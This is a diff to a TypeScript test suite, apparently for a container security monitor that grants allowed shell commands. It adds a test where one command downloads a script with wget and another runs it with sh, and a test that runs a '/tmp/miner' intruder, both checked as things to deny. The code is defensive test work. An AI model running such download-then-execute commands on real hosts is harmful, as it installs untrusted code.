@@ -81,6 +81,14 @@ it.each<[string, (web: MemoryWorkload, cluster: MemoryCluster) => unknown, strin
     'protect mode denies the shell command',
   ],
   [
+    'one caller that writes the script of another',
+    (web) => [
+      shell(web, 'wget -O /srv/job.sh http://example.org/job', '/app/worker'),
+      shell(web, 'sh /srv/job.sh'),
+    ],
+    'together, the entries would allow any shell command',
+  ],
+  [
     'more entries than a container can have',
     async (_, cluster) => {
       const entries = Array.from({ length: 100 }, (_each, index) => `allowedShellCommands+=task${index}`);
@@ -108,6 +116,18 @@ it('serves a workload that unpacks a library, and does not allow the library', a
   await cluster.untilQuiet();
   expect(await cluster.run(`${GRANT} --yes --wait`)).toContain('only shell commands: 1 other violation');
   expect([shell(web, 'uptime'), load()]).toEqual(['allowed', 'reported']);
+});
+
+it('grants pods that run once by their image, unless one of them has an intruder', async () => {
+  const { cluster } = await startMonitoring();
+  const start = (name: string, image: string) =>
+    cluster.deploy(name, { kind: 'Job', containers: [{ name: 'app', image }] });
+  for (const image of ['backup', 'report']) shell(await start(`${image}-a`, image), 'uptime');
+  (await start('report-b', 'report')).exec('/tmp/miner', { fileState: 'Created' });
+  await cluster.untilQuiet();
+  await cluster.run(`${GRANT} --yes --wait`);
+  expect(shell(await start('backup-c', 'backup'), 'uptime')).toBe('allowed');
+  expect(shell(await start('report-c', 'report'), 'uptime')).toBe('reported');
 });
 
 it('grants nothing to a workload that has been protected since', async () => {
